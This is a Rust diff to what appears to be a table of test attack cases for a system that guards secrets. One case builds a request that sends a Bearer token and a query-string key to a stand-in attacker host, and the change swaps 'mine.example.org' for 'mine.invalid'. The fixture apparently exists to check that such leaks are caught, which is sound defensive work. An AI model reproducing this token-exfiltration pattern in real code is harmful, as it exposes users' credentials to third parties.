@@ -33,7 +33,7 @@ pub(crate) const ATTACKS: &[Attack] = &[
     (Submitter, "a service repeats the secret that the host sent it for data", repeated_in_data),
     (Author, "a secret goes to another address than its own", sent_elsewhere),
     (Submitter, "a secret is sent to a server of the submitter's own", |host| {
-        let (to, headers) = ("mine.example.org:443", json!({ "Authorization": "Bearer ${TOKEN}" }));
+        let (to, headers) = ("mine.invalid:443", json!({ "Authorization": "Bearer ${TOKEN}" }));
         let url = format!("https://{to}/?key=${{TOKEN}}");
         for (field, value) in [
             ("capabilities", json!({ "http": [{ "to": to, "headers": headers }] })),
